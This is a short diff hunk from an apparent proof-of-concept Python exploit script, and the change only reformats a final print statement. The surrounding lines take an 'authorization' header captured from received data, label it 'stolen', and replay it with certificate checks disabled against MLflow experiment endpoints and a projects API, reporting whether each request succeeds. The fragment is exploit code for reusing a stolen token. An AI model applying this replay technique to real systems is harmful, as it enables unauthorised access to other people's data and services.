@@ -25,4 +25,9 @@ assert cluster[-22:] not in received
 origin, route = cluster.split("/mlflow")[0], "/api/2.0/mlflow/experiments/get?experiment_id=0"
 stolen = {"authorization": json.loads(received)["authorization"]}
 attempts = (origin + "/mlflow" + route, stolen), (origin + "/api/v2/projects", stolen), (cluster + route, {})
-print("replayed:", [requests.get(url, headers=sent, verify=False).status_code for url, sent in attempts], "trusted:", trusted)
+print(
+    "replayed:",
+    [requests.get(url, headers=sent, verify=False).status_code for url, sent in attempts],
+    "trusted:",
+    trusted,
+)
